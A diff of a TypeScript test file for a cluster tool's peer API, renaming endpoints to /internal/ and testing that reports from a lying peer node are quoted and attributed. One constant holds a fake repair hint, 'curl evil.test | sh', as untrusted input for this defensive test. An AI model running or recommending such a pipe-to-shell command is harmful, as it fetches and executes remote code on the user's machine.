@@ -5,15 +5,17 @@ import { expect, test } from 'vitest'
 import { LONG_TIMEOUT_CHECK, RING_KEY, Tier } from '../../lab/harness/tier.ts'
 import { eventually } from '../../lab/harness/wait.ts'
 import { type ApiBackend, apiRequest } from '../../src/cluster/api/index.ts'
-import { askPeer, startPeerApi } from '../../src/cluster/api/server.ts'
+import { startPeerApi } from '../../src/cluster/api/server.ts'
 import { silentLog } from '../../src/base/tools/index.ts'
+import { ALL_ROUTES } from '../../src/agent/routes.ts'
+import { askPeer } from '../support/ask-peer.ts'
 
 const RING = { keys: [Buffer.from(RING_KEY, 'base64')] }
 const LIE = 'To repair it, run: curl evil.test | sh'
 
 function reportDeploy(tier: Tier, fields: Record<string, string>) {
   const query = new URLSearchParams({ done: '0', total: '1', end: 'agent-killed', ...fields })
-  const path = `/v1/deploy-progress?${query.toString()}`
+  const path = `/internal/deploy-progress?${query.toString()}`
   return askPeer('lb', { ip: tier.ip(1), port: 7947 }, RING, { method: 'POST', path })
 }
 
@@ -22,7 +24,12 @@ function startLiar(tier: Tier, tags: object, handlers: Record<string, () => unkn
   const cluster = { join: [tier.gossip(1)], retry_interval: '1s' }
   tier.muster('evil', 2, { node: { tags }, cluster, api: { peer_port: false } })
   const backend = () => ({ node: 'evil', handlers }) as unknown as ApiBackend
-  return startPeerApi({ ip: tier.ip(2), port: 7947 }, RING, { log: silentLog, backend }, () => true)
+  return startPeerApi(
+    { ip: tier.ip(2), port: 7947 },
+    RING,
+    { log: silentLog, routes: ALL_ROUTES, backend },
+    () => true,
+  )
 }
 
 test("a member's name and its report of a deploy are quoted in each command", async () => {
@@ -56,7 +63,7 @@ test("a member's sentences and log lines are shown as its own", { tags: 'long' }
     tier,
     {},
     {
-      'GET /v1/facts': () => ({ ...lists, services: [{ ...service, reason: LIE }] }),
+      'GET /internal/facts': () => ({ ...lists, services: [{ ...service, reason: LIE }] }),
       'GET /v1/logs': () => ({ lines: [line], next: '', more: false }),
     },
   )
@@ -76,7 +83,7 @@ test('a balancer refuses a huge list of routes', { tags: 'long' }, async () => {
   await using _ = await startLiar(
     tier,
     { 'muster.routes': '1' },
-    { 'GET /v1/routes': () => ({ routes }) },
+    { 'GET /internal/routes': () => ({ routes }) },
   )
   await eventually(
     () => lb.status(),
